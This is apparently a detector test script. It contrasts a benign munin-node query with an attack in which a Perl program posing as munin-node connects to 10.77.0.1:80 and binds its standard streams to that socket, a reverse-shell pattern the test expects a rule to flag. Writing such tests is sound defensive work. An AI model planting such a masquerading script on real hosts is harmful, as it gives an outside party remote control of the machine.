# A Munin server polls the host. munin-node forks a child with the socket as its stdin and stdout.
tolerated=Warning

work() {
  systemctl start munin-node
  eventually nc -z localhost 4949
  printf 'fetch load\nquit\n' | nc localhost 4949 | grep load.value
}

# A script masquerades as munin-node.
expected_rules=('Standard streams redirected to a network connection')
attack() {
  install /dev/stdin /srv/munin-node <<'END'
#!/usr/bin/perl
use IO::Socket;
my $connection = IO::Socket::INET->new('10.77.0.1:80');
open STDIN, '<&', $connection;
open STDOUT, '>&', $connection;
END
  /srv/munin-node
}
